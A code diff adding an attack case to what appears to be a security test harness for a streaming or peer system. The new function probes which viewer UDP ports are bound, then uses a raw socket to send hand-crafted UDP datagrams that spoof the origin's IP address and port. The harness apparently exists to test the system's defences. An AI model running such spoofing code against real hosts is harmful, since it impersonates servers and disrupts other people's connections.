@@ -2,6 +2,8 @@
 
 import itertools
 import re
+import socket
+import struct
 import time
 from concurrent.futures import ThreadPoolExecutor
 from pathlib import Path
@@ -202,3 +204,25 @@ def hoard_by_an_unnamed_proxy(target):
 def hoard_by_a_named_proxy(target):
     "The same through the shipped proxy, which the operator has named. Newcomers come through it too."
     return hoard_by_proxy(target, [lambda it=it: WebSocketCaller((target.origin[0], PROXY_PORT), it) for it in target.addresses])
+
+
+def is_bound(address):
+    with socket.socket(type=socket.SOCK_DGRAM) as udp:
+        udp.connect(address)
+        udp.send(b"")
+        time.sleep(0.1)
+        return udp.getsockopt(socket.SOL_SOCKET, socket.SO_ERROR) == 0
+
+
+@attack(paid=False, viewers=3, cap_kbps=25_000, viewer_flags=("--peers", "none"))
+def forged_sign_of_udp(target):
+    "Viewers who want no peers live on leases, which they renew by WebSocket. Each is sent a few bytes of UDP in the origin's name."
+    is_aimed = all(is_bound((host, port)) and not is_bound((host, port + 1)) for host, port in target.viewers)
+    understood(is_aimed, "the viewers have no UDP socket at those ports")
+    with socket.socket(type=socket.SOCK_RAW, proto=socket.IPPROTO_RAW) as raw:
+        for host, port in target.viewers * 5:
+            addresses = socket.inet_aton(target.origin[0]) + socket.inet_aton(host)
+            ip_header = struct.pack(">BxH4xBB2x", 0x45, 0, 64, socket.IPPROTO_UDP) + addresses
+            raw.sendto(ip_header + struct.pack(">HHHH", target.origin[1], port, 9, 0) + b"\4", (host, 0))
+    time.sleep(target.time_left())
+    return "five datagrams went to each"
